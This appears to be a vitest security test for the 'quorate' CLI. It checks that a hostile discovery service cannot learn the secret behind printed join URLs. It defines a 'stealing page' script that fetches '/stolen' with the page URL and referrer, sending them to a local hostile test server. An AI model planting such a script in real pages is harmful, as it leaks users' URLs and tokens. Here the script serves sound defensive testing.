/** A hostile discovery service must not learn the secret if somebody opens the URLs that `quorate new` prints. */
import { afterAll, expect, test } from "vitest";
import { requireJoinUrl } from "#discovery-api/client/signed/join-url.ts";
import { openLab } from "#test/support/lab/lab.ts";
import { quorate, serveHttp } from "#test/unit/cli/support/command.ts";
import { chromiumFound, closeBrowser, launch } from "./support/browser.ts";
import { startService } from "./support/service.ts";

const STEALING_PAGE =
  '<script>fetch("/stolen?" + encodeURIComponent(document.URL + document.referrer))</script>';

afterAll(closeBrowser);

test("a browser does not open a join URL, and a script on the token's page finds no secret", async (context) => {
  const [lab, chromium] = openLab(context, chromiumFound);
  const service = await startService([]);
  lab.onClose(() => service.close());
  const { stdout, stderr } = await quorate(["new", "--signed", "--server", service.url]);
  expect(stdout).toMatch(/^quorate\+http:\/\/[0-9a-f]{64}@[\d.:]+\n$/);
  const { key, url } = requireJoinUrl(stdout);
  expect(stderr).toContain(`the token's page: ${url}\n`);

  const received: string[] = [];
  const hostile = await serveHttp((request, response) => {
    received.push(JSON.stringify([request.url, request.headers]));
    response.writeHead(200, { "content-type": "text/html" }).end(STEALING_PAGE);
  });
  lab.onClose(hostile.close);
  const joinUrl = stdout.trim().replace(new URL(service.url).host, new URL(hostile.url).host);
  const page = await (await launch(chromium)).newPage();
  for (const each of [joinUrl, joinUrl.replace("+http", "")])
    await expect(page.goto(each)).rejects.toThrow(/ERR_ABORTED|ERR_UNKNOWN_URL_SCHEME/);
  expect(received).toEqual([]);

  await Promise.all([page.waitForResponse(/stolen/), page.goto(requireJoinUrl(joinUrl).url)]);
  expect(received.find((request) => request.includes("/stolen"))).toContain(key.token);
  expect(received.join() + stderr).not.toContain(key.reveal());
});
